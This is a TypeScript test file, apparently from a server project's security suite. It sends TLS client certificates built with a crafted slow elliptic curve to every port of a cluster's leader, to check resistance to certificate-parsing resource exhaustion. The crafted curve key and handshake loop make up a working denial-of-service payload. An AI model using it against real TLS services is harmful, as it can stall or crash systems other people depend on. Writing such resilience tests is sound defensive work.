import { once } from 'node:events'
import { connect, createSecureContext } from 'node:tls'
import { CredentialFiles } from '../../../src/tls/credential-files.js'
import type { Attack } from '../attack.js'
import { openSocket } from '../raw-http2.js'
import { der, hex, sequence, toPem, unsignedCertificate } from '../raw-tls.js'

const CERTIFICATES = 4
/** 15 × 2^654 + 1. A square root modulo such a prime takes very long, and a compressed point needs one. */
const PRIME = hex(((15n << 654n) + 1n).toString(16).padStart(166, '0'))
const POINT = hex(`02${'07'.padStart(2 * PRIME.length, '0')}`)

export const attack: Attack = {
  summary: `one handshake at each port of the leader, with ${CERTIFICATES} unsigned certificates that define a slow curve`,
  isSecure: true,
  run: async (cluster) => {
    // This client only needs some key for its first certificate.
    const { cert, key } = new CredentialFiles(cluster.tls!).current()
    const slow = toPem(unsignedCertificate(slowKey()))
    const secureContext = createSecureContext({ cert: cert + slow.repeat(CERTIFICATES), key })
    for (const addresses of [cluster.clientAddresses, cluster.adminAddresses, cluster.peerAddresses]) {
      const socket = await openSocket(addresses[(await cluster.leader()).id - 1]!)
      const tls = connect({ socket, secureContext, rejectUnauthorized: false }).resume()
      await once(tls, 'close', { signal: AbortSignal.timeout(5_000) }).catch(() => tls.destroy())
    }
    return {}
  },
}

/** With the parameters of SEC 1, section C.2. */
function slowKey(): Buffer {
  const [one, order] = [hex('020101'), der(2, hex('1'.padEnd(64, '0')))]
  const field = sequence(hex('06072a8648ce3d0101'), der(2, PRIME))
  const curve = sequence(one, field, sequence(hex('040101040101')), der(4, POINT), order, one)
  return sequence(sequence(hex('06072a8648ce3d0201'), curve), der(3, hex('00'), POINT))
}
